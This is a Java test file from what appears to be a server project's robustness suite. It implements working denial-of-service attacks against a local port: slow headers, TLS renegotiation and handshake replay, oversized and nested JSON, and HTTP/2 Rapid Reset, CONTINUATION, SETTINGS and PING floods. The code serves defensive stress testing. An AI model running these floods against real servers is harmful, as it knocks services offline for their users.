package dev.quoin.tests.robustness.abuse;

import java.io.IOException;
import java.io.OutputStream;
import java.net.Socket;
import java.nio.ByteBuffer;
import java.nio.charset.StandardCharsets;
import java.util.Arrays;
import java.util.concurrent.locks.LockSupport;
import javax.net.ssl.SSLEngine;
import javax.net.ssl.SSLException;
import javax.net.ssl.SSLSocket;

/** Denial-of-service attacks on a port. Each runs until the server closes the connection, and then restarts. */
enum Attack {
    /** Opens connections and sends nothing. */
    IDLE(10_000, 5) {
        @Override
        void once(Target target) throws IOException {
            try (Socket socket = target.plain()) {
                discard(socket);
            }
        }
    },
    /** Sends an endless HTTP header at 1 byte per second. */
    SLOW_HEADERS(1000, 1) {
        @Override
        void once(Target target) throws IOException {
            try (Socket socket = target.open("http/1.1")) {
                write(socket, "GET /version HTTP/1.1\r\nX: ");
                while (true) {
                    pause(1);
                    write(socket, "x");
                }
            }
        }
    },
    /** Replays a TLS ClientHello, which costs the server a signature and the client nothing. */
    HANDSHAKES(16, 0) {
        @Override
        void once(Target target) throws IOException {
            try (Socket socket = target.plain()) {
                socket.getOutputStream().write(HELLO);
                socket.getInputStream().read();
            }
        }
    },
    /** Renegotiates TLS repeatedly on one connection. */
    RENEGOTIATION(4, 0) {
        @Override
        void once(Target target) throws IOException {
            try (SSLSocket socket = (SSLSocket) Target.TRUST_ALL
                    .getSocketFactory()
                    .createSocket(target.plain(), "127.0.0.1", target.port(), true)) {
                socket.setEnabledProtocols(new String[] {"TLSv1.2"});
                socket.setSoTimeout(TIMEOUT_MILLIS);
                while (true) {
                    socket.startHandshake();
                }
            }
        }
    },
    /** Sends an endless JSON string. */
    HUGE_JSON(16, 0) {
        @Override
        void once(Target target) throws IOException {
            post(target, "{\"key\":\"", "AAAA".repeat(16_384), Integer.MAX_VALUE);
        }
    },
    /** Sends requests that approach the size limit and never complete. */
    UNFINISHED_JSON(400, 1) {
        @Override
        void once(Target target) throws IOException {
            post(target, "{\"key\":\"", "AAAA".repeat(16_384), 47);
        }
    },
    /** Sends deeply nested JSON arrays. */
    DEEP_JSON(4, 0) {
        @Override
        void once(Target target) throws IOException {
            try (Socket socket = target.open("http/1.1")) {
                String body = "{\"x\":" + "[".repeat(1_000_000);
                write(socket, HEAD + "Content-Length: " + body.length() + "\r\n\r\n" + body);
                socket.getInputStream().read();
            }
        }
    },
    /** Starts calls and resets them immediately (CVE-2023-44487). */
    RAPID_RESET(4, 0) {
        @Override
        void once(Target target) throws IOException {
            flood(target, first -> {
                Frames frames = new Frames();
                for (int stream = first; stream < first + 200; stream += 2) {
                    frames.add(Frames.HEADERS, Frames.END_HEADERS, stream, Frames.CALL)
                            .add(Frames.DATA, Frames.END_STREAM, stream, Frames.GET)
                            .add(Frames.RESET, 0, stream, new byte[4]);
                }
                return frames;
            });
        }
    },
    /** Sends endless CONTINUATION frames. */
    CONTINUATION(4, 0) {
        @Override
        void once(Target target) throws IOException {
            flood(target, first -> {
                Frames frames = new Frames();
                if (first == 1) {
                    frames.add(Frames.HEADERS, 0, 1, Frames.CALL);
                }
                for (int i = 0; i < 100; i++) {
                    frames.add(Frames.CONTINUATION, 0, 1, new byte[] {0, 1, 'x', 1, 'y'});
                }
                return frames;
            });
        }
    },
    /** Floods the server with SETTINGS frames, each of which it must acknowledge. */
    SETTINGS(4, 0) {
        @Override
        void once(Target target) throws IOException {
            always(target, new Frames().add(Frames.SETTINGS, 0, 0, new byte[] {0, 4, 0, 1, 0, 0}));
        }
    },
    /** Floods the server with PING frames, each of which it must acknowledge. */
    PING(4, 0) {
        @Override
        void once(Target target) throws IOException {
            always(target, new Frames().add(Frames.PING, 0, 0, new byte[8]));
        }
    },
    /** Sends many incomplete gRPC messages on each connection. */
    UNFINISHED_MESSAGES(16, 1) {
        @Override
        void once(Target target) throws IOException {
            byte[] begin = ByteBuffer.allocate(16_384).putInt(1, 1_400_000).array();
            flood(target, first -> {
                Frames frames = new Frames();
                if (first < 20_000) {
                    frames.add(Frames.HEADERS, Frames.END_HEADERS, first, Frames.CALL);
                    for (int i = 0; i < 60; i++) {
                        frames.add(Frames.DATA, 0, first, i == 0 ? begin : new byte[16_384]);
                    }
                } else {
                    pause(1);
                }
                return frames;
            });
        }
    };

    private static final int TIMEOUT_MILLIS = 30_000;
    private static final String HEAD = "POST /v3/kv/put HTTP/1.1\r\nHost: x\r\n";
    private static final byte[] HELLO = hello();

    final int connections;
    private final int pauseSeconds;

    /** @param pauseSeconds the delay before reconnecting */
    Attack(int connections, int pauseSeconds) {
        this.connections = connections;
        this.pauseSeconds = pauseSeconds;
    }

    /** Opens one connection and attacks until it closes. */
    abstract void once(Target target) throws IOException;

    /** Repeats the attack forever, and calls {@code ended} each time a connection closes. */
    void repeat(Target target, Runnable ended) {
        while (true) {
            try {
                once(target);
            } catch (IOException cutOff) {
                // Expected: the server closed the connection.
            }
            ended.run();
            pause(pauseSeconds);
        }
    }

    boolean fits(Target target) {
        return target.tls() || this != HANDSHAKES && this != RENEGOTIATION;
    }

    private static void pause(int seconds) {
        LockSupport.parkNanos(seconds * 1_000_000_000L);
    }

    private static void write(Socket socket, String text) throws IOException {
        socket.getOutputStream().write(text.getBytes(StandardCharsets.US_ASCII));
    }

    private static void discard(Socket socket) throws IOException {
        socket.getInputStream().transferTo(OutputStream.nullOutputStream());
    }

    /** Sends a chunked body without finishing it, and waits for the server to respond or close. */
    private static void post(Target target, String begin, String part, int parts) throws IOException {
        try (Socket socket = target.open("http/1.1")) {
            write(socket, HEAD + "Transfer-Encoding: chunked\r\n\r\n" + chunk(begin));
            byte[] chunk = chunk(part).getBytes(StandardCharsets.US_ASCII);
            for (int i = 0; i < parts; i++) {
                socket.getOutputStream().write(chunk);
            }
            socket.getInputStream().read();
        }
    }

    private static String chunk(String text) {
        return Integer.toHexString(text.length()) + "\r\n" + text + "\r\n";
    }

    private static void always(Target target, Frames one) throws IOException {
        byte[] frame = one.build();
        byte[] many = new byte[frame.length * 1000];
        for (int i = 0; i < many.length; i += frame.length) {
            System.arraycopy(frame, 0, many, i, frame.length);
        }
        flood(target, first -> new Frames().raw(many));
    }

    private interface Batch {
        /** @param first the first unused stream ID */
        Frames from(int first);
    }

    private static void flood(Target target, Batch batch) throws IOException {
        try (Socket socket = target.open("h2")) {
            socket.getOutputStream().write(Frames.greeting());
            Thread.ofVirtual().start(() -> {
                try {
                    discard(socket);
                } catch (IOException e) {
                    // The writing thread gets the error too.
                }
            });
            for (int first = 1; first > 0; first += 200) {
                socket.getOutputStream().write(batch.from(first).build());
            }
        }
    }

    private static byte[] hello() {
        try {
            SSLEngine engine = Target.TRUST_ALL.createSSLEngine("127.0.0.1", 1);
            engine.setUseClientMode(true);
            ByteBuffer out = ByteBuffer.allocate(engine.getSession().getPacketBufferSize());
            engine.wrap(ByteBuffer.allocate(0), out);
            return Arrays.copyOf(out.array(), out.position());
        } catch (SSLException e) {
            throw new IllegalStateException(e);
        }
    }
}
